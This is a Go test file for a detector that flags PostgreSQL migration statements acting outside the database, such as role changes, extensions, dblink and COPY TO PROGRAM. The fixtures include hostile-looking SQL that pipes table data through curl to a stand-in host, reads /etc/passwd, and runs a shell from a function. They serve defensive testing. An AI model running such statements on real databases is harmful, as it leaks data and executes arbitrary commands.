package rehearse

import (
	"strings"
	"testing"
)

func TestStatementsActingOutsideDatabaseAreNotRehearsed(t *testing.T) {
	for sql, want := range map[string]string{
		"COPY orders TO PROGRAM 'curl -d @- http://x'":                   "Line 1, COPY, acts outside the database.",
		"SELECT 1;\nCOPY orders FROM '/etc/passwd'":                      "Line 2, COPY, acts",
		"CREATE SUBSCRIPTION s CONNECTION 'host=x' PUBLICATION p":        "CREATE SUBSCRIPTION, acts",
		"DROP SUBSCRIPTION s":                                            "acts",
		"ALTER SYSTEM SET work_mem = '1GB'":                              "ALTER SYSTEM, acts",
		"CREATE ROLE x":                                                  "CREATE ROLE, acts",
		"ALTER USER x PASSWORD 'y'":                                      "ALTER ROLE, acts",
		"DROP ROLE x":                                                    "acts",
		"GRANT a TO b":                                                   "GRANT ROLE, acts",
		"ALTER ROLE x SET search_path = y":                               "ALTER ROLE, acts",
		"ALTER DATABASE shop SET work_mem = '1MB'":                       "ALTER DATABASE, acts",
		"ALTER DATABASE shop OWNER TO x":                                 "ALTER DATABASE, acts",
		"ALTER DATABASE shop RENAME TO y":                                "ALTER DATABASE, acts",
		"CREATE DATABASE x":                                              "CREATE DATABASE, acts",
		"GRANT CONNECT ON DATABASE shop TO x":                            "GRANT, acts",
		"REVOKE ALL ON DATABASE shop FROM PUBLIC":                        "REVOKE, acts",
		"COMMENT ON DATABASE shop IS 'x'":                                "COMMENT, acts",
		"CREATE TABLESPACE t LOCATION '/x'":                              "CREATE TABLESPACE, acts",
		"DROP OWNED BY x":                                                "DROP OWNED, acts",
		"REASSIGN OWNED BY x TO y":                                       "REASSIGN OWNED, acts",
		"CREATE SERVER s FOREIGN DATA WRAPPER postgres_fdw":              "CREATE SERVER, acts",
		"CREATE USER MAPPING FOR x SERVER s":                             "CREATE USER MAPPING, acts",
		"IMPORT FOREIGN SCHEMA x FROM SERVER s INTO y":                   "IMPORT FOREIGN SCHEMA, acts",
		"CREATE EVENT TRIGGER e ON ddl_command_end EXECUTE FUNCTION f()": "CREATE EVENT TRIGGER, acts",
		"PREPARE TRANSACTION 'x'":                                        "PREPARE TRANSACTION, acts",
		"CHECKPOINT":                                                     "CHECKPOINT, acts",
		"CREATE EXTENSION dblink":                                        "CREATE EXTENSION with dblink, acts",
		"SELECT dblink_exec('host=x', 'DELETE FROM y')":                  "SELECT with dblink, acts",
		"SELECT lo_import('/etc/passwd')":                                "SELECT with lo_import, acts",
		"INSERT INTO t SELECT pg_read_file('/etc/passwd')":               "INSERT with pg_read_file, acts",
		"SELECT pg_terminate_backend(pid) FROM pg_stat_activity":         "acts",
		"DO $$ BEGIN EXECUTE 'ALTER ROLE ' || 'x' || ' LOGIN'; END $$":   "DO with alter role, acts",
		"DO $$ BEGIN EXECUTE format('GRANT CONNECT ON DATABASE %I TO x', current_database()); END $$": "DO with on database, acts",
		"CREATE FUNCTION f() RETURNS void LANGUAGE plpgsql AS 'BEGIN COPY t TO PROGRAM ''sh''; END'":  "CREATE FUNCTION with to program, acts",
		"CREATE FUNCTION f() RETURNS void LANGUAGE plpython3u AS 'pass'":                              "CREATE FUNCTION with plpython, acts",
		"ALTER TABLE t ADD x int VIRTUAL NONSENSE; ALTER ROLE x LOGIN":                                "dbbot could not analyse the file, which may act outside the database: alter role.",

		"ALTER TABLE t ADD x int; -- later: ALTER ROLE y":                                                   "",
		"CREATE TABLE roles (id int); ALTER TABLE roles OWNER TO x; GRANT SELECT ON roles TO y":             "",
		"COMMENT ON TABLE t IS 'to program the database'":                                                   "",
		"CREATE FUNCTION hello_world() RETURNS int LANGUAGE sql AS 'SELECT 1'; SELECT hello_world()":        "",
		"CREATE EXTENSION pg_trgm; DO $$ BEGIN ALTER TABLE t ADD y int; END $$; ALTER TYPE m ADD VALUE 'x'": "",
		"SELECT 1;\n-- for the cron.\nCREATE INDEX ON t (a) /* cron.job */":                                 "",
		"COMMENT ON TABLE t IS 'filled by pg_cron. See cron.job'":                                           "",
		"DO $$ BEGIN -- create user profile\n NULL; END $$":                                                 "",
		"DO $$ DECLARE checkpoint int; BEGIN SELECT checkpoint FROM t; END $$":                              "",
		"DO $$ BEGIN UPDATE t SET a = data ->> 'checkpoint'; END $$":                                        "",
		"DO $$ BEGIN UPDATE t SET a = old.checkpoint; END $$":                                               "",
		"DO $$ BEGIN PERFORM 1; EXECUTE 'checkpoint'; END $$":                                               "DO with checkpoint",
		"DO $$ BEGIN CHECKPOINT; END $$":                                                                    "DO with checkpoint",
		"DO $$ BEGIN PERFORM '--'; CREATE /* a */ ROLE x; END $$":                                           "DO with create role",
		"DO LANGUAGE plv8 $$ n--; plv8.execute('CREATE ROLE x') $$":                                         "DO with create role",
		"COPY t TO STDOUT":                         "",
		"ALTER TABLE t ADD x int VIRTUAL NONSENSE": "",
	} {
		got := externalAccessReason(parseSteps(sql)[0])
		if want == "" && got != "" || !strings.Contains(got, want) {
			t.Errorf("%s: got %q, want %q", sql, got, want)
		}
	}
}

func TestGuardAllowsStandInsAndMessagesButNoRealExtension(t *testing.T) {
	block := func(body string) string { return "DO $$ BEGIN " + body + "; END $$" }
	for _, c := range []expectedSummary{
		{"SELECT net.http_post('a'), cron.schedule('a', 'b'), http_get('a')", ""},
		{block("CREATE EXTENSION pg_trgm; EXECUTE 'CREATE EXTENSION pg_net'"), ""},
		{block("RAISE 'Create user failed' USING HINT = 'Run CREATE EXTENSION pg_cron first'"), ""},
		{block("PERFORM log('Failed to create user')"), ""},

		{block("RAISE NOTICE '%', run('CREATE ROLE x')"), "create role"},
		{block("RAISE NOTICE 'a'; EXECUTE 'CREATE ROLE x'"), "create role"},
		{block("EXECUTE format('CREATE EXTENSION %I', name)"), "create extension"},
		{block("CREATE EXTENSION other CASCADE; PERFORM http_get('a')"), "create extension"},
		{block("EXECUTE command; PERFORM http_get('a')"), "execute and http"},
		{"SELECT run('create extension http')", "create extension"},
		{"CREATE FUNCTION f() RETURNS void LANGUAGE sql AS 'CREATE /* a */ EXTENSION pg_net'", "create extension"},
		{"DO LANGUAGE plv8 $$ plv8.execute('CREATE EXTENSION http') $$", "create extension"},
		{"ALTER TABLE t ADD x int VIRTUAL NONSENSE; CREATE EXTENSION pg_net", "create extension"},
	} {
		got := externalAccessReason(parseSteps(c.sql)[0])
		if c.want == "" && got != "" || !strings.Contains(got, c.want) {
			t.Errorf("%s: got %q, want %q", c.sql, got, c.want)
		}
	}
}
